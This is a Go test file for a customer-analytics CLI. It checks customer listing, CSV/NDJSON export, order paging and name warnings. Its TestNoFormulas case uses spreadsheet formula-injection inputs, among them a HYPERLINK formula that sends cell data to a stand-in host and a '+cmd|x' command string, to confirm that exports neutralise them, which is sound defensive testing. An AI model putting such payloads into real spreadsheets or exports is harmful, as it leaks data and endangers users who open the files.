package main

import (
	"fmt"
	"os"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"

	"footfall/client"
	"footfall/cmd/footfall/internal/cli"
	"footfall/cmd/footfall/internal/clitest"
	"footfall/cmd/footfall/internal/customers"
	"footfall/messages"
	"footfall/messages/footfallv1"
)

// TestCustomers lists customers as a table and writes them to files: more than one call returns,
// and in order.
func TestCustomers(t *testing.T) {
	addr, _ := clitest.StartNode(t, t.TempDir(), footfallv1.ClockMode_CLOCK_MODE_DRIVEN)
	const all = customers.PageSize + 500
	var events strings.Builder
	for i := 1; i <= all; i++ {
		fmt.Fprintf(&events, `{"event_id":"1","customer_id":"c%04d","time":"2026-03-02T12:00:00Z","purchase":{"lines":[{"amount":%d}]}}`+"\n", i, i)
	}
	events.WriteString(`{"event_id":"1","customer_id":"guest:x","time":"2026-03-02T12:00:00Z","purchase":{"lines":[{"amount":9999}]}}`)
	require.Equal(t, cli.ExitOK, footfall(t, events.String(), "publish", "-", "--wait", "--node", addr).code)
	// Audiences are evaluated in the background; wait, so that their column is complete.
	c, err := client.Dial(addr, client.Options{})
	require.NoError(t, err)
	defer c.Close()
	_, err = c.WaitIdle(t.Context(), &footfallv1.WaitIdleRequest{Scored: true})
	require.NoError(t, err)
	run := func(args ...string) result {
		return footfall(t, "", append([]string{"customers", "--node", addr}, args...)...)
	}

	r := run("--where", "spend > 100", "--order", "spend / purchases", "--limit", "2")
	require.Equal(t, result{cli.ExitOK, `Customer  Last purchase  Orders  Spend USD  In 84 days  Segment  Audiences
──────────────────────────────────────────────────────────────────────────────
c2500     2026-03-02          1    2500.00     2500.00           first_order
c2499     2026-03-02          1    2499.00     2499.00           first_order
2,400 customers, of whom 2 are listed; --out FILE.csv writes all
`, ""}, r)
	require.Contains(t, run("--order", "spend", "--guests", "--limit", "1").out, "\nguest:x ")
	require.Contains(t, run("--order", "spend asc", "--limit", "1").out, "\nc0001 ")

	dir := t.TempDir()
	lines := func(name string, args ...string) []string {
		path := filepath.Join(dir, name)
		r := run(append(args, "--out", path)...)
		require.Equal(t, cli.ExitOK, r.code, r.err)
		text, err := os.ReadFile(path)
		require.NoError(t, err)
		out := strings.Split(strings.TrimSuffix(string(text), "\n"), "\n")
		require.Contains(t, r.err, fmt.Sprintf("customers in %s\n", path))
		return out
	}
	list := lines("all.csv", "--order", "last_basket asc")
	require.Len(t, list, 1+all)
	require.Equal(t, "customer_id,last_purchase,purchases,spend,spend_84,segment,audiences,email,last_basket", list[0])
	for i, line := range list[1:] {
		require.True(t, strings.HasPrefix(line, fmt.Sprintf("c%04d,2026-03-02T12:00:00Z,1,%d.00,%d.00,,", i+1, i+1, i+1)), line)
	}
	require.Len(t, lines("some.csv", "--order", "spend", "--limit", "2100"), 1+2100)
	require.Len(t, lines("some.csv", "--limit", "2100"), 1+2100)
	list = lines("few.ndjson", "--where", "spend > 2498", "--order", "spend")
	require.Len(t, list, 2)
	require.True(t, strings.HasPrefix(list[0], `{"customer_id":"c2500",`), list[0])

	t.Run("columns", func(t *testing.T) { checkColumns(t, addr, run) })

	r = run("--where", "spent > 2498")
	require.Equal(t, cli.ExitFailed, r.code)
	require.Contains(t, r.err, "where: line 1, column 1: ")
	require.Contains(t, run("--out", "list.xls").err, "--out list.xls: the name must end with .csv or .ndjson")
	require.Contains(t, run("--limit", "-1").err, "--limit must not be negative")
}

// checkColumns writes files with chosen columns, for customers with hostile and fragile texts.
func checkColumns(t *testing.T, addr string, run func(...string) result) {
	var events strings.Builder
	for i, event := range [][2]string{
		{"007", `"profile":{"attributes":{"email":"j@shop.example","city":"Zürich","note":"=1+1"}}`},
		{"007", `"consent":{"purpose":"email","granted":true}`},
		{"007", `"purchase":{"store_id":"a,b","lines":[{"amount":"12.5"}]}`},
		{"12345678901234567890", `"profile":{"attributes":{"email":"k@shop.example","city":"aachen","first_name":"Kim","last_name":"Berg"}}`},
		{"12345678901234567890", `"consent":{"purpose":"email","granted":false}`},
		{"ann@shop.example", `"consent":{"purpose":"email","granted":true}`},
		{"guest:tablet", `"identify":{"known_as":"ann@shop.example"}`},
	} {
		fmt.Fprintf(&events, `{"event_id":"e%d","customer_id":%q,"time":"2026-03-02T12:00:00Z",%s}`+"\n", i, event[0], event[1])
	}
	published := footfall(t, events.String(), "publish", "-", "--wait", "--node", addr)
	require.Equal(t, cli.ExitOK, published.code, published.out)
	file := func(name string, args ...string) (text, messages string) {
		t.Helper()
		path := filepath.Join(t.TempDir(), name)
		r := run(append(args, "--out", path)...)
		require.Equal(t, cli.ExitOK, r.code, r.err)
		content, err := os.ReadFile(path)
		require.NoError(t, err)
		return string(content), r.err
	}

	text, said := file("a.csv", "--consent", "email", "--columns", `customer_id,email,city,note,orders.store(["a,b", "c"]).spend()`)
	require.Equal(t, "\ufeff"+`customer_id,email,city,note,"orders.store([""a,b"", ""c""]).spend()"
007,j@shop.example,Zürich,'=1+1,12.50
ann@shop.example,ann@shop.example,,,0.00
`, text)
	require.Contains(t, said, "such as 007")
	text, _ = file("a.csv", "--search", "SHOP.example", "--order", "attributes.city asc", "--columns", "customer_id", "--excel")
	require.Equal(t, "\ufeffcustomer_id\n"+`"=""12345678901234567890"""`+"\n"+`"=""007"""`+"\nann@shop.example\n", text)
	text, _ = file("a.ndjson", "--search", "tablet ann", "--columns", `also_known_as,purchases,last_purchase,consent("email")`)
	require.JSONEq(t, `{"also_known_as":"guest:tablet","purchases":0,"last_purchase":null,"consent(\"email\")":true}`, text)
	text, said = file("a.csv", "--consent", "emial", "--columns", "customer_id,citi")
	require.Equal(t, "customer_id,citi\n", text)
	require.Contains(t, said, `no customer has the attribute "citi"; did you mean "city"?`)
	require.Contains(t, said, `nobody in this list consents to "emial"`)

	require.Regexp(t, `^email +spend\n─+\nj@shop.example +12.50\n1 customer\n$`, run("--search", "zürich", "--columns", "email,spend").out)
	require.Contains(t, run("--columns", "email,spent").err, "columns[1]: line 1, column 1: there is no spent; did you mean spend?")
	require.Contains(t, run("--search", "aachen", "--columns", "name").out, "\nKim Berg")
	path := filepath.Join(t.TempDir(), "none.csv")
	require.Contains(t, run("--audience", "nobody", "--out", path).err, `there is no audience "nobody"`)
	require.NoFileExists(t, path)
}

// TestCustomerOrders pages through the orders of many years, of a customer whose ID is an e-mail
// address.
func TestCustomerOrders(t *testing.T) {
	addr, _ := clitest.StartNode(t, t.TempDir(), footfallv1.ClockMode_CLOCK_MODE_DRIVEN)
	run := func(args ...string) string {
		t.Helper()
		r := footfall(t, "", append(args, "--node", addr)...)
		require.Equal(t, cli.ExitOK, r.code, r.out+r.err)
		return r.out
	}
	const all = 1100
	var events strings.Builder
	for i := range all {
		fmt.Fprintf(&events, `{"event_id":"o-%04d","customer_id":%q,"time":%q,"purchase":{"lines":[{"product_id":"sku-%[1]d","amount":2}]}}`+"\n",
			i, []string{"Ann@Shop.Example", "ann@shop.example"}[i%2], time.Date(2012, 1, 1+3*i, 12, 0, 0, 0, time.UTC).Format(time.RFC3339))
	}
	events.WriteString(clitest.ViewLine("v", "bob", "2021-02-01T12:00:00Z"))
	run("publish", clitest.WriteFile(t, "orders.ndjson", events.String()), "--wait")

	first := run("customer", "ANN@shop.example", "--orders", "--limit", "1000")
	require.Regexp(t, `(?s)\no-1099 .*  sku-1099 .*\no-0100 `, first)
	_, page, found := strings.Cut(first, "\n1,000 of 1,100 orders; for older ones add --page ")
	require.True(t, found)
	rest := run("customer", "ann@shop.example", "--orders", "--page", strings.TrimSpace(page))
	require.Regexp(t, `(?s)─\no-0099 .*\no-0000 .*  sku-0 .*\n100 of 1,100 orders\n$`, rest)
	require.Equal(t, all, strings.Count(run("customer", "export", "Ann@Shop.Example"), `"order_id"`))
	require.Equal(t, "Customer bob has no orders.\n", run("customer", "bob", "--orders"))
	require.Equal(t, cli.ExitFailed, footfall(t, "", "customer", "cem", "--orders", "--node", addr).code)
}

// Custom events count once their name is listed.
func TestAddCustom(t *testing.T) {
	addr, _ := clitest.StartNode(t, t.TempDir(), footfallv1.ClockMode_CLOCK_MODE_DRIVEN)
	const opened = `{"event_id":"e","customer_id":"900","time":"2026-03-02T12:00:00Z","custom":{"name":"Email Opened","value":2}}`
	publish := func() result { return footfall(t, opened, "publish", "-", "--wait", "--node", addr) }
	require.Contains(t, publish().out, `list it with 'footfall cluster rules --add-custom "Email Opened"'`)
	require.Contains(t, footfall(t, "", "cluster", "rules", "--add-custom", "Email Opened", "--node", addr).out, "custom events  Email Opened\n")
	require.Equal(t, result{cli.ExitOK, "1 accepted, 0 rejected\n1 applied\n", ""}, publish())
	require.Regexp(t, `custom +Email Opened: 2 +applied`, footfall(t, "", "customer", "900", "--history", "--node", addr).out)
}

func TestNoFormulas(t *testing.T) {
	for cell, written := range map[string]string{
		`=HYPERLINK("http://x.example/?"&A2)`: `'=HYPERLINK("http://x.example/?"&A2)`,
		"@SUM(A1)":                            "'@SUM(A1)", "+cmd|x": "'+cmd|x", "-a": "'-a", "=1": "'=1",
		"-2+3": "'-2+3", "+1+1": "'+1+1", " =1": "' =1", "\t=1": "'\t'=1", "\ra": "'\ra", "＝1": "'＝1", "a;=1;b": "a;'=1;b", `a;"=1`: `a;'"=1`,
		"-3.5": "-3.5", "+49 (170) 12-34": "+49 (170) 12-34", "900": "900", "ann@shop.example": "ann@shop.example", "": "",
	} {
		require.Equal(t, written, messages.SpreadsheetText(cell))
	}
}

// Lists and audiences warn of names that nobody has.
func TestUnknownNames(t *testing.T) {
	addr, _ := clitest.StartNode(t, t.TempDir(), footfallv1.ClockMode_CLOCK_MODE_DRIVEN)
	events := `{"event_id":"1","customer_id":"a","time":"2026-03-02T12:00:00Z","purchase":{"lines":[{"department":"PRODUCE","amount":1}]}}`
	require.Equal(t, cli.ExitOK, footfall(t, events, "publish", "-", "--wait", "--node", addr).code)
	const rule = `orders.department(["PRODUCE", "Produce"]).count() > 0`
	for _, args := range [][]string{
		{"customers", "--where", rule},
		{"customers", "--where", rule, "--out", filepath.Join(t.TempDir(), "a.csv")},
		{"audiences", "test", rule},
		{"audiences", "save", "fresh", "--where", "spend > 5", "--stay", rule},
	} {
		r := footfall(t, "", append(args, "--node", addr)...)
		require.Equal(t, cli.ExitOK, r.code, r.err)
		require.Contains(t, r.err, `footfall: warning: no order has the department "Produce"; did you mean "PRODUCE"?`, args)
		require.Equal(t, 1, strings.Count(r.err, "warning"), args)
	}
}
